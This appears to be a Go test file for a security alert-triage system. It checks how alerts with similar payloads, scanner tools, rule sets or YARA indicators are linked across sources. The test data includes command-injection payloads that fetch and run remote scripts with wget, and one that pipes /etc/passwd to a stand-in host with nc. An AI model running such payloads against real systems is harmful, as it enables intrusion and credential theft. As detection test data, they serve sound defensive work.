package triage

import (
	"errors"
	"fmt"
	"slices"
	"testing"
	"time"
)

func (o *office) raiseFrom(source string, g Group) ID {
	g.Origin, g.Source, g.Target, g.Level, g.Count, g.First, g.Last = county, source, "10.0.0.80", 3, 1, time.Now(),
		time.Now()
	o.alerts = append(o.alerts, g)
	return g.ComputeID()
}

func TestSimilarPayloadsAndToolsRelateSources(t *testing.T) {
	o := newOffice(t)
	web := func(source, payload string) ID {
		return o.raiseFrom(source, Group{
			GroupKey: GroupKey{Detector: "web", Rule: "web-command-injection"},
			Payload:  payload,
		})
	}
	signatures := func(source, title string, rules ...int) (id ID) {
		for _, rule := range rules {
			id = o.raiseFrom(source, Group{
				GroupKey: GroupKey{Detector: "signature", Rule: fmt.Sprint(rule)},
				Msg:      title,
			})
		}
		return id
	}
	similar := func(id ID, want ...string) {
		t.Helper()
		var got []string
		for _, g := range must(o.Similar(t.Context(), id)).Groups {
			got = append(got, g.Source+" "+g.Reason+g.Tool)
		}
		if !slices.Equal(got, want) {
			t.Errorf("got %q, want %q", got, want)
		}
	}
	dropper := web("198.51.100.1", ";wget http://198.51.100.7/x.sh -O /tmp/x;sh /tmp/x")
	web("198.51.100.2", ";wget http://192.0.2.1/y.sh -O /tmp/y;sh /tmp/y")
	twin := web("198.51.100.3", ";WGET http://192.0.2.99/x.sh -O /tmp/x;sh /tmp/x")
	alone := web("198.51.100.4", "|cat /etc/passwd | nc evil.example 80")
	scanner := signatures("203.0.113.1", "Sqlmap user agent", 1)
	signatures("203.0.113.1", "sqlmap again, from the same source", 2)
	signatures("203.0.113.2", "Injection by sqlmap", 3)
	signatures("203.0.113.3", "Nikto user agent", 4)
	nameless := signatures("192.0.2.1", "Probe", 10, 11, 12, 13)
	signatures("192.0.2.2", "Probe", 11, 12, 13, 14)
	signatures("192.0.2.3", "Probe", 12, 13)
	signatures("192.0.2.4", "Probe", 11, 12, 13, 20, 21, 22, 23, 24, 25)
	file := o.raiseFrom("192.0.2.5", Group{GroupKey: GroupKey{Detector: "yara", Indicator: "yara:Shell"}})
	o.raiseFrom("192.0.2.6", Group{GroupKey: GroupKey{Detector: "yara", Indicator: "yara:Shell"}})

	similar(dropper, "198.51.100.3 payload", "198.51.100.2 payload")
	similar(alone)
	similar(scanner, "203.0.113.2 toolsqlmap")
	similar(nameless, "192.0.2.2 rules")
	similar(file, "192.0.2.6 toolyara:Shell")
	must(o.Decide(t.Context(), chen, Decision{Verb: MarkFalsePositive, Text: "our own test", Groups: []ID{twin}}))
	similar(dropper, "198.51.100.2 payload")

	for i := range 100 {
		signatures(fmt.Sprint("60.0.0.", i), "sqlmap", 1)
	}
	if got := must(o.Similar(t.Context(), scanner)); len(got.Groups) != similarMax || got.Sources != 101 {
		t.Errorf("%d groups of %d sources", len(got.Groups), got.Sources)
	}
	if _, err := o.Similar(t.Context(), "nonsense"); !errors.Is(err, ErrUnknown) {
		t.Errorf("an unknown group: %v", err)
	}
}
